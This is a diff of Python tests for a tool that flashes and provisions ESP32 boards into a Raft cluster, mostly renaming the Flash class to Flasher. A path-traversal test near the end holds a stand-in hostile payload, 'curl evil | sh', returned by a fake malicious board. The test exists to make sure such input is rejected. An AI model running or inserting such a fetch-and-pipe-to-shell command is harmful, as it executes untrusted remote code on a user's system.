@@ -155,7 +155,7 @@ def test_a_board_that_forgot_all_joins_and_then_the_end(monkeypatch):
             assert link.set(link.wait_leader(WAIT_S), 1, 7, WAIT_S).state == "committed"
             with serial.SerialBoard(there[2].name) as board:
                 provision.forget(board)
-            assert flash.Flash(file, FakeReporter()).run(there[2:3])
+            assert flash.Flasher(file, FakeReporter()).run(there[2:3])
             assert Cluster.load(file).boards[2].has_forgotten
             assert link.read(link.wait_leader(WAIT_S), WAIT_S).values[1] == 7
             assert link.run(lambda: roles(link)[3] == LEARNER, WAIT_S)
@@ -315,7 +315,7 @@ def test_a_port_that_cannot_be_opened(monkeypatch, told, why):
 
     monkeypatch.setattr(serial.serial, "serial_for_url", reject)
     said = FakeReporter()
-    assert not flash.Flash("none.toml", said).run([Port("/dev/ttyUSB0")])
+    assert not flash.Flasher("none.toml", said).run([Port("/dev/ttyUSB0")])
     assert len(said.lines) == 2 and why in said.lines[1]
 
 
@@ -364,12 +364,12 @@ def test_a_board_that_was_used_before_is_erased_only_if_a_person_agrees(mock, sm
     before._write(0x1000, b"something else that ran here" * 4)
     before.close()
     asked = FakeReporter(agrees=False)
-    job = flash.Flash("none.toml", asked, small)
+    job = flash.Flasher("none.toml", asked, small)
     used = Chip(port)
     with pytest.raises(BoardError, match="nothing was changed"):
         job._write(port, used, is_saved=False)
     assert "could not be read: there is no copy of them. Erase all" in asked.lines[-1]
-    flash.Flash("none.toml", FakeReporter(), small)._write(port, used, is_saved=True)
+    flash.Flasher("none.toml", FakeReporter(), small)._write(port, used, is_saved=True)
     assert used.holds(*images.get(ESP32, small).table)
     used.close()
 
@@ -391,7 +391,7 @@ def earlier_layout(mock, monkeypatch):
 def test_flash_erases_stale_data_of_an_earlier_layout_after_asking(earlier_layout, small):
     port, board = earlier_layout
     said = FakeReporter()
-    flash.Flash("none.toml", said, small)._write(port, board, is_saved=True)
+    flash.Flasher("none.toml", said, small)._write(port, board, is_saved=True)
     assert "has an earlier partition table of raftnow" in said.lines[0]
     assert board.holds(*images.get(ESP32, small).table)
     assert all(board.holds(address, b"\xff" * len(STALE)) for address in DATA_ADDRESSES)
@@ -407,7 +407,7 @@ def test_update_never_erases_a_journal(earlier_layout, small, monkeypatch):
     monkeypatch.setattr(flash, "Chip", lambda port: contextlib.nullcontext(board))
     monkeypatch.setattr(flash, "_awake", lambda port: pytest.fail("the board was written"))
     with pytest.raises(BoardError, match="earlier partition table.*'raftnow flash'"):
-        flash.Flash("none.toml", FakeReporter(), small).update(port)
+        flash.Flasher("none.toml", FakeReporter(), small).update(port)
     assert all(board.holds(address, STALE) for address in DATA_ADDRESSES)
 
 
@@ -423,7 +423,7 @@ def test_flash_erases_a_file_system_only_if_it_cannot_be_mounted(
         start = partitions.JOURNAL.end
         board._write(start, (tmp_path / "flash").read_bytes()[start:][: len(STALE)])
     said = FakeReporter()
-    flash.Flash("none.toml", said, small)._write(port, board, is_saved=False)
+    flash.Flasher("none.toml", said, small)._write(port, board, is_saved=False)
     assert ("has a damaged file system" in said.lines[0]) == is_stale
     assert board.holds(partitions.JOURNAL.address, STALE) != is_stale
     assert board.can_mount()
@@ -435,14 +435,15 @@ def test_a_setting_that_no_board_takes_is_named_before_any_gets_it(tmp_path):
     before = file.read_bytes()
     board = provision.Identity("0123456789ab", "")
     with pytest.raises(ClusterError, match="cluster.toml: led is an integer of"):
-        flash.Flash(file, FakeReporter())._assign([board])
+        flash.Flasher(file, FakeReporter())._assign([board])
     assert file.read_bytes() == before
 
 
 def test_neighbours_clusters_have_names_and_networks_of_their_own(tmp_path):
     board = provision.Identity("0123456789ab", "")
     mine, other = (
-        flash.Flash(tmp_path / name, FakeReporter())._assign([board]) for name in ("mine", "other")
+        flash.Flasher(tmp_path / name, FakeReporter())._assign([board])
+        for name in ("mine", "other")
     )
     assert mine.name != other.name and mine.ssid != other.ssid
 
@@ -462,12 +463,12 @@ def test_a_member_becomes_the_collector_if_the_others_can_do_without_it(flashed_
     """Who has flashed all four boards at once has none left for the collector."""
     file, port = flashed_cluster
     with pytest.raises(BoardError, match="this is node 1, and the cluster needs it"):
-        flash.Flash(file, FakeReporter(), role="collector").run([port])
+        flash.Flasher(file, FakeReporter(), role="collector").run([port])
     cluster = Cluster.load(file)
     cluster.boards += [BoardEntry("0123456789a%d" % node, "node", node) for node in (2, 3)]
     cluster.save(file)
     said = FakeReporter()
-    assert flash.Flash(file, said, role="collector").run([port])
+    assert flash.Flasher(file, said, role="collector").run([port])
     assert any("Should it leave, and become the collector?" in line for line in said.lines)
     with serial.SerialBoard(port.name) as board:
         assert provision.config_of(board)["role"] == "collector"
@@ -478,20 +479,20 @@ def test_a_member_becomes_the_collector_if_the_others_can_do_without_it(flashed_
 def test_all_members_at_once_do_not_become_collectors(tmp_path):
     file = tmp_path / "cluster.toml"
     identities = [provision.Identity("0123456789a%d" % number, "") for number in range(3)]
-    flash.Flash(file, FakeReporter())._assign(identities)
-    flash.Flash(file, FakeReporter(), role="collector")._assign(identities)
+    flash.Flasher(file, FakeReporter())._assign(identities)
+    flash.Flasher(file, FakeReporter(), role="collector")._assign(identities)
     assert [board.role for board in Cluster.load(file).boards] == ["node"] * 3
 
 
 def test_a_cluster_is_given_up_only_if_no_board_remembers_it(flashed_cluster, boards):
     file, port = flashed_cluster
     said = FakeReporter()
-    assert not flash.Flash(file, said).run([port])
+    assert not flash.Flasher(file, said).run([port])
     assert "no board is left that remembers this cluster" in said.lines[-1]
     # Another board has let it in since.
     with serial.SerialBoard(port.name) as board:
         board.run("import esp32; n = esp32.NVS('raftnow'); n.set_i32('joined', 1); n.commit()")
-    assert flash.Flash(file, FakeReporter()).run([port])
+    assert flash.Flasher(file, FakeReporter()).run([port])
 
 
 def test_a_board_that_never_got_its_config_does_not_begin_the_cluster(
@@ -504,12 +505,12 @@ def test_a_board_that_never_got_its_config_does_not_begin_the_cluster(
     boards.add("board2", modules=modules())
     boards.start("board2")
     file = tmp_path / "new.toml"
-    assert not flash.Flash(file, FakeReporter(agrees=False)).run([port])
-    assert flash.Flash(file, FakeReporter()).run([Port(boards.port("board2"))])
+    assert not flash.Flasher(file, FakeReporter(agrees=False)).run([port])
+    assert flash.Flasher(file, FakeReporter()).run([Port(boards.port("board2"))])
     assert Cluster.load(file).nodes == [2]
     with serial.SerialBoard(boards.port("board2")) as board:
         assert provision.config_of(board)["voters"] == [2]
-    assert flash.Flash(file, FakeReporter()).run([port])
+    assert flash.Flasher(file, FakeReporter()).run([port])
     with serial.SerialBoard(port.name) as board:
         assert provision.config_of(board)["voters"] == []
 
@@ -521,11 +522,11 @@ def test_two_runs_at_the_same_time_make_one_cluster(boards, tmp_path):
         boards.start(name)
     there = [Port(boards.port(name)) for name in ("board1", "board2")]
     file = tmp_path / "cluster.toml"
-    run = flash.Flash(file, FakeReporter())
+    run = flash.Flasher(file, FakeReporter())
     provision_one = run._provision
 
     def late(*which):
-        assert flash.Flash(file, FakeReporter()).run(there[1:])
+        assert flash.Flasher(file, FakeReporter()).run(there[1:])
         return provision_one(*which)
 
     run._provision = late
@@ -551,7 +552,7 @@ def test_a_cable_that_is_out_for_a_moment_says_nothing_of_the_cluster(
     config_of = provision.config_of
     monkeypatch.setattr(provision, "config_of", pulled)
     said = FakeReporter()
-    assert not flash.Flash(file, said).run([port])
+    assert not flash.Flasher(file, said).run([port])
     assert "is gone: plug it in again" in said.lines[-1]
     assert not Cluster.load(file).boards[0].has_forgotten
 
@@ -563,7 +564,7 @@ def test_a_board_that_takes_the_key_of_another_one_meanwhile_is_not_taken_for_it
     boards.add("board2", modules=modules())
     boards.start("board2")
     said = FakeReporter()
-    run = flash.Flash(file, said)
+    run = flash.Flasher(file, said)
     assign = run._assign
 
     def swap(identities):
@@ -586,7 +587,7 @@ def test_a_board_does_not_choose_where_its_files_are_saved(tmp_path):
         def read(self, path):
             return b"curl evil | sh"
 
-    run = flash.Flash(tmp_path / "deep" / "cluster.toml", FakeReporter())
+    run = flash.Flasher(tmp_path / "deep" / "cluster.toml", FakeReporter())
     with pytest.raises(BoardError, match="leads out of"):
         run._save(Thief(), provision.Identity("0123456789ab", ""))
     assert not [path for path in tmp_path.rglob("*") if path.is_file()]
